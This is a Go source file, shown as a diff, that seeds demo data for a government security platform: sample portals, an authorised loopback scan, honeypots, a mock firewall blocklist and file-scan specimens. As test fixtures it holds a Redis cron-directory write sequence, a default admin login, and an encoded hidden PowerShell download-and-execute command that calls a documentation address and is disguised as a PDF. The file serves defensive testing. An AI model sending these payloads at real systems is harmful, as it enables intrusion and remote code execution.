@@ -1,0 +1,209 @@
+package demo
+
+import (
+	"bytes"
+	"compress/gzip"
+	"context"
+	"encoding/base64"
+	"errors"
+	"fmt"
+	"io"
+	"net"
+	"net/http"
+	"net/netip"
+	"slices"
+	"sync"
+	"time"
+
+	"fengsui/analyze/asset"
+	"fengsui/node/api"
+	"fengsui/node/cli/demo/day"
+	"fengsui/node/feature/assets"
+	"fengsui/node/feature/assets/assetsmod"
+	"fengsui/node/feature/datasec"
+	"fengsui/node/feature/datasec/datasecmod"
+	"fengsui/node/feature/decoy"
+	"fengsui/node/feature/decoy/decoymod"
+	"fengsui/node/feature/filescan/filescanmod"
+	"fengsui/node/feature/response"
+	"fengsui/node/feature/response/responsemod"
+	"fengsui/node/feature/scanpermit"
+	"fengsui/node/feature/website"
+	"fengsui/node/feature/website/websitemod"
+)
+
+// portals are three websites, of which one is down. They link to nothing, so a check follows nothing.
+func portals(w http.ResponseWriter, r *http.Request) {
+	name, ok := map[string]string{"/": "广东省政务服务网", "/education": "广东省教育信息网"}[r.URL.Path]
+	w.Header().Set("Content-Type", "text/html; charset=utf-8")
+	switch {
+	case r.URL.Path == "/archives":
+		http.Error(w, "502 Bad Gateway", http.StatusBadGateway)
+	case !ok:
+		http.NotFound(w, r)
+	default:
+		fmt.Fprintf(w, `<!doctype html><title>%[1]s</title><h1>%[1]s（演示）</h1><p>首页 · 政务公开 · 办事服务 · 互动交流</p>
+<ul><li>政务服务大厅推出午间延时服务<li>义务教育招生工作方案公布<li>老旧小区改造完成年度任务</ul>`, name)
+	}
+}
+
+func (x *samples) websites(ctx context.Context) error {
+	at, err := x.listen(http.HandlerFunc(portals))
+	if err != nil {
+		return err
+	}
+	return websitemod.SaveWebsites(ctx, x.top.Client(),
+		website.Entry{ID: "4400000001", Name: "省政务服务网", Unit: "政务服务中心", URL: "http://" + at + "/"},
+		website.Entry{ID: "4400000012", Name: "省教育信息网", Unit: "教育局", URL: "http://" + at + "/education"},
+		website.Entry{ID: "4400000035", Name: "省档案信息网", Unit: "档案馆", URL: "http://" + at + "/archives"},
+	)
+}
+
+// scan is authorised for loopback, and ordered for the one port on which the demo has put a server for it.
+func (x *samples) scan(ctx context.Context) error {
+	at, err := x.listen(http.HandlerFunc(portals))
+	if err != nil {
+		return err
+	}
+	host, port, _ := net.SplitHostPort(at) // it is the listener's own
+	c := x.top.Client()
+	if _, err := assetsmod.Authorise(ctx, c, scanpermit.Permit{
+		Reference: "资产探测授权书（演示）", GrantedBy: "唐雅琴", Targets: []string{host}, Purposes: []string{"inventory"}, Until: time.Now().AddDate(0, 0, 30),
+	}); err != nil {
+		return err
+	}
+	return failure(assetsmod.SaveScan(ctx, c, assets.Scan{Targets: []string{host}, Ports: asset.Ports(port)}))
+}
+
+func (x *samples) honeypots(ctx context.Context) error {
+	const login = "username=admin&password=admin123"
+	for _, h := range []struct{ name, service, said string }{
+		{"运维管理平台", "web", fmt.Sprintf("POST /login HTTP/1.0\r\nContent-Length: %d\r\n\r\n%s", len(login), login)},
+		{"缓存服务器", "redis", "ping\r\nconfig get dir\r\nconfig set dir /var/spool/cron\r\nsave\r\n"},
+	} {
+		d := decoy.Decoy{Service: h.service, Listen: "127.0.0.1:0"}
+		d.ID = h.name
+		if err := decoymod.SetDecoy(ctx, x.top.Client(), d); err != nil {
+			return err
+		}
+		if err := poll(ctx, func() (bool, error) {
+			all, err := decoymod.Decoys(ctx, x.top.Client())
+			if i := slices.IndexFunc(all, func(d decoy.Decoy) bool { return d.ID == h.name }); i >= 0 {
+				d = all[i]
+			}
+			if d.State.Trouble != "" {
+				return false, errors.New(d.State.Trouble)
+			}
+			return d.State.Address != "", err
+		}); err != nil {
+			return err
+		}
+		if err := touch(ctx, d.State.Address, h.said); err != nil {
+			return fmt.Errorf("visit %s: %w", h.name, err)
+		}
+	}
+	return nil
+}
+
+// touch says something to a honeypot, and hears it out.
+func touch(ctx context.Context, address, said string) error {
+	conn, err := (&net.Dialer{}).DialTCP(ctx, "tcp", netip.AddrPort{}, netip.MustParseAddrPort(address))
+	if err != nil {
+		return err
+	}
+	defer conn.Close()
+	defer context.AfterFunc(ctx, func() { _ = conn.Close() })()
+	if _, err := io.WriteString(conn, said); err != nil {
+		return err
+	}
+	return errors.Join(conn.CloseWrite(), failure(io.Copy(io.Discard, conn)))
+}
+
+// firewall is a device that keeps a list of addresses and filters nothing.
+func firewall() http.Handler {
+	var listed sync.Map
+	mux := http.NewServeMux()
+	mux.HandleFunc("PUT /blocklist/{address}", func(_ http.ResponseWriter, r *http.Request) { listed.Store(r.PathValue("address"), true) })
+	mux.HandleFunc("DELETE /blocklist/{address}", func(_ http.ResponseWriter, r *http.Request) { listed.Delete(r.PathValue("address")) })
+	mux.HandleFunc("GET /blocklist", func(w http.ResponseWriter, _ *http.Request) {
+		w.Header().Set("Content-Type", "text/plain")
+		for address := range listed.Range {
+			fmt.Fprintf(w, "deny %s;\n", address)
+		}
+	})
+	return mux
+}
+
+const firewallProfile = `via: http
+acts:
+  block:
+    do: [send: "PUT /blocklist/${address}"]
+    check: {send: GET /blocklist, present: "deny ${address};"}
+    undo: [send: "DELETE /blocklist/${address}"]
+`
+
+func (x *samples) response(ctx context.Context) error {
+	at, err := x.listen(firewall())
+	if err != nil {
+		return err
+	}
+	c, d := x.top.Client(), response.Device{Text: firewallProfile}
+	d.ID, d.Address = "边界防火墙", "http://"+at
+	if _, err := responsemod.SetLinkageDevice(ctx, c, d); err != nil {
+		return err
+	}
+	return errors.Join(
+		failure(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.88", For: 24 * time.Hour, Reason: "批量利用政务网站漏洞，按橙色预警封禁"})),
+		failure(responsemod.AskLinkage(ctx, c, response.Request{Act: "block", Target: "198.51.100.230", For: 8 * time.Hour, Reason: "多次尝试通过 Redis 写入 SSH 公钥"})),
+	)
+}
+
+// files are judged, never run. The address in the second is one for documentation.
+func (x *samples) files(ctx context.Context) error {
+	var wide []byte
+	for _, b := range []byte("IEX (New-Object Net.WebClient).DownloadString('http://192.0.2.1/a')") {
+		wide = append(wide, b, 0)
+	}
+	var packed bytes.Buffer
+	z := gzip.NewWriter(&packed)
+	_, err := io.WriteString(z, "powershell -w hidden -enc "+base64.StdEncoding.EncodeToString(wide))
+	if err := errors.Join(err, z.Close()); err != nil {
+		return err
+	}
+	c := x.top.Client()
+	return errors.Join(
+		failure(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "网站备份.sh", Content: []byte("#!/bin/sh\ntar czf /srv/backup.tgz /srv/www\n")})),
+		failure(filescanmod.JudgeSpecimen(ctx, c, filescanmod.SampleUpload{Name: "年终补贴通知.pdf.bat.gz", Content: packed.Bytes()})),
+	)
+}
+
+// business needs the syslog input that province adds.
+func (x *samples) business(ctx context.Context) error {
+	const name = "benefits"
+	if _, err := x.top.Client().IssuePolicy(ctx, api.PolicyRequest{Kind: "business", Name: name, Body: []byte(day.Benefits)}); err != nil {
+		return err
+	}
+	if err := x.top.awaitPolicy(ctx, name); err != nil {
+		return err
+	}
+	return x.top.syslog(ctx, provinceDay().Counter(time.Now()))
+}
+
+func (x *samples) data(ctx context.Context) error {
+	site := provinceDay()
+	source := datasec.Source{Kind: "api", Address: site.API().String()}
+	source.ID = "社保查询接口"
+	c := x.top.Client()
+	if err := datasecmod.SaveDataSource(ctx, c, source); err != nil {
+		return err
+	}
+	// The sensor takes a new source up a moment later, and tells of an endpoint a moment after it has seen it.
+	var replayed time.Time
+	return poll(ctx, func() (bool, error) {
+		if found, err := datasecmod.DataAssets(ctx, c, datasec.Filter{Limit: 1}); err != nil || found.Total > 0 || time.Since(replayed) < 15*time.Second {
+			return found.Total > 0, err
+		}
+		replayed = time.Now()
+		return false, x.replay(ctx, x.top, "api", site.Calls(replayed).Pcap())
+	})
+}
